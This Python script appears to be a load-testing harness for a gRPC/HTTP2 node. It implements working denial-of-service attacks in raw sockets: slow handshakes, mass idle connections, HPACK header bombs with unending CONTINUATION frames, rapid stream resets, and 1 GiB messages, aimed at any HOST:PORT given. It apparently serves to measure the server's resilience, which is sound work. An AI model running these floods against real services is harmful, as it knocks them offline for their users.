#!/usr/bin/env python3
"""Bad clients, made of plain sockets: attacks.py NAME HOST:PORT. Prints a line once the attack has begun, and goes on
until it is killed. scripts/measure/overload measures what good clients notice of it."""

import selectors
import socket
import struct
import sys
import threading
import time

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
DATA, HEADERS, RST_STREAM, SETTINGS, PING, GOAWAY, WINDOW_UPDATE, CONTINUATION = 0, 1, 3, 4, 6, 7, 8, 9
ACK, END_STREAM, END_HEADERS = 0x1, 0x1, 0x4
INITIAL_WINDOW = 65_535
FRAME_MAX = 16_384

SLOW_CONNECTIONS = 2_000
IDLE_CONNECTIONS = 10_000
BOMBERS = 8
RESETTERS = 4
SENDERS = 16
OVERSIZED_BYTES = 1 << 30
PAUSE_S = 0.05


def frame(kind, flags, stream, payload=b""):
    return struct.pack(">I", len(payload))[1:] + bytes([kind, flags]) + struct.pack(">I", stream) + payload


def literal(name, value):
    """A header field without indexing, of texts below 127 bytes (RFC 7541, 6.2.2)."""
    return b"\0" + bytes([len(name)]) + name + bytes([len(value)]) + value


def call_headers(method=b"/henge.v1.Kv/Session"):
    return (b"\x83\x86" + literal(b":path", method) + literal(b":authority", b"henge") +
            literal(b"content-type", b"application/grpc") + literal(b"te", b"trailers"))


def frames(received):
    """Takes the whole frames out of the bytearray `received`."""
    while len(received) >= 9:
        size = int.from_bytes(received[:3], "big")
        if len(received) < 9 + size:
            return
        yield received[3], received[4], int.from_bytes(received[5:9], "big") & 0x7FFFFFFF, bytes(received[9:9 + size])
        del received[:9 + size]


def connect(address):
    while True:
        try:
            return socket.create_connection(address, timeout=5)
        except OSError:
            time.sleep(PAUSE_S)


class Many:
    """Thousands of connections that do next to nothing. One that the node ends is made again."""

    def __init__(self, address, count):
        self.address, self.count = address, count
        self.selector = selectors.DefaultSelector()
        self.received = {}

    def open(self, first_bytes):
        for _ in range(min(200, self.count - len(self.received))):
            link = socket.socket()
            link.setblocking(False)
            link.connect_ex(self.address)
            self.received[link] = bytearray()
            self.selector.register(link, selectors.EVENT_READ)
        time.sleep(PAUSE_S)
        self.each(first_bytes)

    def each(self, data):
        for link in list(self.received):
            if data and self.received[link] == b"":
                self.send(link, data)

    def send(self, link, data):
        try:
            link.send(data)
        except BlockingIOError:
            pass
        except OSError:
            self.drop(link)

    def drop(self, link):
        if self.received.pop(link, None) is not None:
            self.selector.unregister(link)
            link.close()

    def serve(self, seconds, answer):
        until = time.monotonic() + seconds
        while (left := until - time.monotonic()) > 0:
            for key, _ in self.selector.select(left):
                link = key.fileobj
                try:
                    data = link.recv(4096)
                except BlockingIOError:
                    continue
                except OSError:
                    data = b""
                if not data:
                    self.drop(link)
                else:
                    answer(link, data)


def slow(address):
    """Handshakes that get a byte further each second."""
    many = Many(address, SLOW_CONNECTIONS)
    while len(many.received) < many.count:
        many.open(b"")
    begun()
    at = 0
    while True:
        many.each(PREFACE[at % len(PREFACE):][:1])
        at += 1
        many.serve(1, lambda link, data: None)
        many.open(b"")


def idle(address):
    """Connections without a call, that answer each ping as a good client does."""
    many = Many(address, IDLE_CONNECTIONS)
    hello = PREFACE + frame(SETTINGS, 0, 0)

    def answer(link, data):
        many.received[link] += data
        for kind, flags, _, payload in frames(many.received[link]):
            if kind == SETTINGS and not flags & ACK:
                many.send(link, frame(SETTINGS, ACK, 0))
            elif kind == PING and not flags & ACK:
                many.send(link, frame(PING, ACK, 0, payload))

    said = set()
    told = False
    while True:
        if len(many.received) < many.count:
            many.open(b"")
        for link in [link for link in many.received if link not in said]:
            many.send(link, hello)
            said.add(link)
        said &= many.received.keys()
        many.serve(0.2, answer)
        if not told and len(many.received) >= many.count * 9 // 10:
            told = True
            begun()


def in_threads(count, attack, address):
    def run():
        while True:
            try:
                attack(address)
            except OSError:
                pass
            time.sleep(PAUSE_S)

    threads = [threading.Thread(target=run, daemon=True) for _ in range(count)]
    for thread in threads:
        thread.start()
    begun()
    threads[0].join()


def bomb(address):
    """Small frames that unpack to large headers, and headers that never end."""
    with connect(address) as link:
        link.sendall(PREFACE + frame(SETTINGS, 0, 0))
        value = b"x" * 3900
        # One entry of the dynamic table, then thousands of references to it in one byte each.
        entry = b"\x40\x01a" + b"\x7f" + bytes([(len(value) - 127) & 0x7F | 0x80, (len(value) - 127) >> 7]) + value
        link.sendall(frame(HEADERS, END_HEADERS, 1, call_headers() + entry))
        for stream in range(3, 203, 2):
            link.sendall(frame(HEADERS, 0, stream, call_headers() + b"\xbe" * 16_000))
            for _ in range(20):
                link.sendall(frame(CONTINUATION, 0, stream, b"\xbe" * FRAME_MAX))
            link.sendall(frame(CONTINUATION, END_HEADERS, stream, b"\xbe"))


def reset(address):
    """Calls that are cancelled as soon as they are made."""
    with connect(address) as link:
        link.sendall(PREFACE + frame(SETTINGS, 0, 0))
        for first in range(1, 2_000_000, 200):
            link.sendall(b"".join(frame(HEADERS, END_HEADERS, stream, call_headers()) +
                                  frame(RST_STREAM, 0, stream, struct.pack(">I", 8))
                                  for stream in range(first, first + 200, 2)))


class Sender:
    """Sends one message of 1 GiB as fast as the node lets it, on one call after another."""

    def __init__(self, link):
        self.link, self.received = link, bytearray()
        self.window, self.initial, self.streams = INITIAL_WINDOW, INITIAL_WINDOW, {}

    def read(self, wait):
        self.link.settimeout(5 if wait else 0.000001)
        try:
            data = self.link.recv(65_536)
        except (TimeoutError, BlockingIOError):
            return
        if not data:
            raise OSError("ended")
        self.received += data
        for kind, flags, stream, payload in frames(self.received):
            if kind == SETTINGS and not flags & ACK:
                for i in range(0, len(payload), 6):
                    name, value = struct.unpack(">HI", payload[i:i + 6])
                    if name == 4:
                        self.streams = {s: window + value - self.initial for s, window in self.streams.items()}
                        self.initial = value
                self.write(frame(SETTINGS, ACK, 0))
            elif kind == PING and not flags & ACK:
                self.write(frame(PING, ACK, 0, payload))
            elif kind == WINDOW_UPDATE:
                more = int.from_bytes(payload, "big")
                if stream == 0:
                    self.window += more
                elif stream in self.streams:
                    self.streams[stream] += more
            elif kind == RST_STREAM or (kind == HEADERS and flags & END_STREAM):
                self.streams.pop(stream, None)
            elif kind == GOAWAY:
                raise OSError("sent away")

    def write(self, data):
        self.link.settimeout(5)
        self.link.sendall(data)

    def run(self):
        self.write(PREFACE + frame(SETTINGS, 0, 0))
        self.read(wait=True)
        for stream in range(1, 2_000_001, 2):
            self.streams[stream] = self.initial
            self.write(frame(HEADERS, END_HEADERS, stream, call_headers()))
            data, left = b"\0" + struct.pack(">I", OVERSIZED_BYTES), OVERSIZED_BYTES
            while left > 0 and stream in self.streams:
                room = min(self.window, self.streams[stream], FRAME_MAX)
                if room < len(data) + 1:
                    self.read(wait=True)
                    continue
                payload = data + b"x" * (room - len(data))
                data = b""
                self.write(frame(DATA, 0, stream, payload))
                self.window -= len(payload)
                self.streams[stream] -= len(payload)
                left -= len(payload)
                self.read(wait=False)


def oversized(address):
    """Messages of 1 GiB."""
    with connect(address) as link:
        Sender(link).run()


def begun():
    print("begun", file=sys.stderr, flush=True)


ATTACKS = {
    "slow": slow,
    "idle": idle,
    "bomb": lambda address: in_threads(BOMBERS, bomb, address),
    "reset": lambda address: in_threads(RESETTERS, reset, address),
    "oversized": lambda address: in_threads(SENDERS, oversized, address),
}


if __name__ == "__main__":
    host, _, port = sys.argv[2].rpartition(":")
    ATTACKS[sys.argv[1]]((host, int(port)))
